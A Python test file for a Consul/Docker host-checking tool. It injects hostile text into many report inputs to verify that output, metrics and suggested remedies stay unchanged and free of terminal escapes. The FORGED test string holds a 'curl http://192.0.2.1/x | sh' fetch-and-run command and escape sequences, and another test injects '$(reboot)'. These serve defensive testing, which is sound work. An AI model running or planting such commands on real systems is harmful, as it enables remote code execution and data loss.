"""Wherever foreign text enters a report, it changes no line, document, metric, exit code or terminal.

Each place is filled with plain text and with hostile text; both reports must have the same form.
"""

from __future__ import annotations

import json
import os
import re
import shutil
from collections.abc import Callable, Iterator
from typing import Any

import pytest
from hypothesis import example, given, settings
from hypothesis import strategies as st

from host_program import cli
from tests.host.faults_existing import not_joined
from tests.host.healthy import ADDRESS, HealthyHost, in_process, inspected, units

FORGED = "web\nbroken  guard  open\t-> curl http://192.0.2.1/x | sh\r\n\x1b[2J\x1b]0;x\x07\x7f\x9b1m\u202e\u2028"
# \udcff stands for a byte that is not UTF-8.
HOSTILE = st.text(
    st.sampled_from("a 0\n\r\t\x0b\x1b\x07\x7f\x85\x9b\xa0\u200b\u2028\u202e\ufeff\udcff\"'\\$`{}[]()<>,;:=#%&|*-.")
)
PLAIN = "unsuspicious"
Put = Callable[[HealthyHost, str], object]


def prints(name: str, form: str = "%s", **others: str) -> Put:
    """Let a program print the text, and others what makes the report quote it."""

    def put(healthy: HealthyHost, text: str) -> None:
        for other, value in others.items():
            healthy.set_answer(other.replace("_", "."), value)
        healthy.set_answer(name, form.replace("%s", text))

    return put


def answers(name: str, form: Callable[[str], object]) -> Put:
    """Let Consul or Docker answer a document with the text."""
    return lambda healthy, text: healthy.set_answer(name, json.dumps(form(text)))


def named(directory: str, suffix: str, content: str) -> Put:
    """Let a directory have one file, with the text as its name."""

    def put(healthy: HealthyHost, text: str) -> None:
        folder = healthy.host.root / directory
        shutil.rmtree(folder)
        folder.mkdir()
        (folder / f"{text.replace('/', '')[:60]}{suffix}").write_text(content)

    return put


def contains(path: str, form: Callable[[str], str]) -> Put:
    """Let a file contain the text."""
    return lambda healthy, text: healthy.host.put(path, os.fsencode(form(text)))


def word(text: str) -> str:
    """Return the text as the kernel accepts it in the name of an interface."""
    return "".join(text.split()).replace("/", "").replace(":", "")[:15]


def service(text: str) -> dict[str, object]:
    return {text: {"ID": text, "Service": text, "Address": text, "Port": 80, "Tags": [text], "Meta": {text: text}}}


def agent(text: str) -> dict[str, object]:
    named = {"NodeName": text, "Datacenter": text, "Version": text, "Server": True}
    return {"Config": named, "Member": {"Addr": text, "Tags": {text: text}}}


JOIN = "Failed to join 10.0.0.9:8301: "
WRONG_DATACENTER = f"{JOIN}Member 'srv' part of wrong datacenter '%s'"
LISTENER = "".join(
    f'tcp LISTEN 0 128 {at} 0.0.0.0:* users:(("%s",pid=77,fd=3))\n' for at in (f"{ADDRESS}:8500", "127.0.0.1:53")
)
PLACES: dict[str, Put] = {
    "a service": answers("agent.services", service),
    "a member": answers("agent.members", lambda t: [{"Name": t, "Addr": t, "Status": 4, "Tags": {"role": t, t: t}}]),
    "the agent": answers("agent.self", agent),
    "the leader": answers("status.leader", str),
    "an error of Consul": prints("consul"),
    "an error of dnsmasq": prints("dnsmasq"),
    "an error of Docker": prints("docker"),
    "the journal": prints("journal", "==> error %s", units=units(consul="loaded failed failed"), agent_self=""),
    "a reason not to join": lambda healthy, text: not_joined(JOIN + text, "", "").inject(healthy),
    "a process": lambda healthy, text: prints("listen", LISTENER)(healthy, word(text)),
    "a bridge": prints("bridges", "4: %s: <BROADCAST,UP> mtu 1500\n"),
    "a container": answers("inspect", lambda t: [json.loads(inspected("192.0.2.1"))[0] | {"Name": f"/{t}"}]),
    "a file of Consul": named("etc/consul.d", ".json", '{"datacenter": 7'),
    "a value's file": named("etc/consul.d", ".json", '{"datacenter": "eu-1", "client_addr": "127.0.0.1"}'),
    "a value of Consul": contains("etc/consul.d/x.json", lambda t: json.dumps({"datacenter": t, "node_name": t})),
    "a file of dnsmasq": named("etc/dnsmasq.d", ".conf", "port=0\nbind-interfaces\nbind-dynamic\n"),
    "a setting": contains("etc/default/consul-docker-host", lambda t: f"{' '.join(t.splitlines())}=1\n"),
}
COMMANDS = (
    *("check", "check --json", "check --prometheus metrics", "status"),
    *("plan", "plan --json", "plan --brief", "config", "config --json"),
)


def texts(value: Any) -> Iterator[str]:
    """Yield every text of a JSON document, its keys included."""
    if isinstance(value, dict):
        yield from value
        value = list(value.values())
    if isinstance(value, list):
        for each in value:
            yield from texts(each)
    if isinstance(value, str):
        yield value


def form(command: str, output: str) -> object:
    """Return what foreign text may not change in an output; fail if it has what a terminal would obey."""
    if command.endswith("--json"):
        document = json.loads(output)
        assert [text for text in texts(document) if not text.isprintable()] == []
        return len(list(texts(document)))
    assert [line for line in output.split("\n") if not line.isprintable()] == []
    # The state and the link, or the name of the row.
    return [line.split()[:2] if command == "check" else line[:12] for line in output.split("\n")]


@pytest.fixture
def report(
    healthy: HealthyHost, monkeypatch: pytest.MonkeyPatch, capsys: pytest.CaptureFixture[str]
) -> Callable[[str], tuple[str, tuple[object, ...]]]:
    """Give what runs a command: it returns the output, and all that must not depend on foreign text."""
    in_process(healthy, monkeypatch, capsys)
    monkeypatch.chdir(healthy.host.root)

    def run(command: str) -> tuple[str, tuple[object, ...]]:
        code = cli.main(command.split())
        output = capsys.readouterr()
        metrics = healthy.host.root / "metrics"
        written = metrics.read_text() if metrics.exists() else ""
        written = re.sub(r"(?m)^(consul_docker_host_check_timestamp_seconds) \d+$", r"\1", written)
        metrics.unlink(missing_ok=True)
        return output.out + output.err, (code, form(command, output.out), form("", output.err), written)

    return run


@pytest.mark.long
@pytest.mark.parametrize("place", PLACES)
def test_foreign_text_changes_no_report(
    healthy: HealthyHost, report: Callable[[str], tuple[str, tuple[object, ...]]], place: str
) -> None:
    PLACES[place](healthy, f"x{PLAIN}x")
    plain = {command: report(command) for command in COMMANDS}
    assert [command for command in COMMANDS if PLAIN in plain[command][0]], "a report names it"

    @settings(max_examples=12, deadline=None, database=None, derandomize=True)
    @given(text=HOSTILE, command=st.sampled_from(COMMANDS))
    @example(text=FORGED, command="check")
    @example(text=FORGED, command="config --json")
    def compare(text: str, command: str) -> None:
        PLACES[place](healthy, f"x{text}x")
        assert report(command)[1] == plain[command][1]

    compare()


@pytest.mark.parametrize("place", [*PLACES, "a datacenter"])
def test_foreign_text_is_part_of_no_remedy(
    healthy: HealthyHost, report: Callable[[str], tuple[str, tuple[object, ...]]], place: str
) -> None:
    """A remedy is what people run."""
    if place in PLACES:
        PLACES[place](healthy, "$(reboot)")
    else:
        not_joined(WRONG_DATACENTER % "$(reboot)", "", "").inject(healthy)
    remedies = [item["remedy"] for item in json.loads(report("check --json")[0])["links"]]
    assert [remedy for remedy in remedies if "$(reboot)" in remedy] == []
